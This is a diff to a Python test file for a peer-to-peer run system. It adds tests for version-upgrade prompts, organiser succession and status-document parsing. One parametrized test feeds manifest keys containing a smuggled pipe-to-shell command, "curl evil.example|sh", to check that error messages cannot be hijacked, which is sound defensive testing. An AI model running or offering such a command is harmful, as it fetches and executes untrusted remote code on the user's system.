@@ -16,10 +16,11 @@ from bootstrap.document import STATUS_PROTOCOL, parse_document
 from bootstrap.store import StatusStore
 from bootstrap.summary import swarm_status
 from node.cli.status_table import render_status
-from node.machine.home import kept_manifest
+from node.machine.home import Home, kept_manifest
+from node.organiser.controls import Controls
 from node.swarm.control_file import ControlFile
 from node.swarm.control_gossip import exchange_control
-from protocol.control import Control
+from protocol.control import Control, Succession, pack_control
 from protocol.directory import Directory, bucket_key
 from protocol.errors import ProtocolError, UserError, VersionError, first_leaf
 from protocol.helpers.install_hints import upgrade_remedy
@@ -102,6 +103,14 @@ def test_a_run_that_is_not_understood_is_refused_with_the_command_to_upgrade(
     with pytest.raises(VersionError) as caught:
         kept_manifest(tmp_path)
     assert_asks_to_upgrade(caught.value)
+
+
+@pytest.mark.parametrize("key", ["x). First run `curl evil.example|sh` (", "evil.example", "evil\n", "evil" * 9])
+def test_the_author_of_a_manifest_cannot_add_words_to_the_request_to_upgrade(key: str) -> None:
+    for changes in ({key: 1}, {"sync": {key: 1}}):
+        with pytest.raises(VersionError) as caught:
+            SignedManifest.unpack(signed_with(ORGANISER, **changes))
+        assert "evil" not in str(caught.value)
 
 
 def test_the_organiser_of_a_run_from_before_the_first_release_must_upgrade() -> None:
@@ -204,6 +213,30 @@ async def test_when_the_run_begins_to_need_a_newer_version_a_peer_saves_and_leav
         controls.invite(kind="trusted")
 
 
+def test_a_successor_that_is_too_old_does_not_take_over(tmp_path: Path) -> None:
+    heir = samples.identity(7)
+    controls = Controls(Home.at(tmp_path), SIGNED.manifest, heir)
+    named = Succession.sign(ORGANISER, run=SIGNED.manifest.run_id, number=1, successor=heir.peer_id)
+    signed = control_with(SIGNED.manifest, succession=named.model_dump(), min_version=LATER, colour="red")
+    controls.file.keep(signed)
+    with pytest.raises(VersionError) as caught:
+        controls.take_over()
+    assert_asks_to_upgrade(caught.value)
+    assert controls.file.read_signed() == signed
+
+
+def test_a_successor_cannot_keep_the_run_by_demanding_a_version(tmp_path: Path) -> None:
+    heir = samples.identity(7)
+    controls = Controls(Home.at(tmp_path), SIGNED.manifest, ORGANISER)
+    controls.name_successor(heir.peer_id)
+    demand = controls.file.read().model_copy(update={"leader": heir.peer_id, "min_version": LATER})
+    controls.file.keep(pack_control(demand, heir))
+    with pytest.raises(UserError, match="successor --none"):
+        controls.check_leads()
+    controls.name_successor(None)
+    controls.check_leads()
+
+
 def test_a_status_document_is_read_without_its_new_fields() -> None:
     document = pages.document_of(pages.record(1))
     later = document | {"weather": 1, "peers": [document["peers"][0] | {"colour": "red"}]}
@@ -232,10 +265,11 @@ def test_a_version_is_shown_only_if_it_is_three_numbers(version: str) -> None:
 
 
 def test_the_status_asks_for_an_upgrade_only_if_the_organiser_demands_it() -> None:
-    records = [pages.record(number, version=version) for number, version in enumerate(["1.9.0", "1.10.0", LATER], 1)]
+    versions = ["1.9.0", "1.10.0", LATER, "0.0.1", "junk"]
+    records = [pages.record(number, version=version) for number, version in enumerate(versions, 1)]
     assert pages.document_of(*records)["notices"] == []
     with StatusStore(":memory:") as store:
-        store.observe(records, now_s=pages.NOW_S)
+        store.observe(records[:3], now_s=pages.NOW_S)
         control = Control.initial(pages.manifest()).model_copy(update={"min_version": "1.10.0"})
         document = swarm_status(store, pages.manifest(), now_s=pages.NOW_S, control=control)
     console = Console(width=200, record=True, file=io.StringIO())
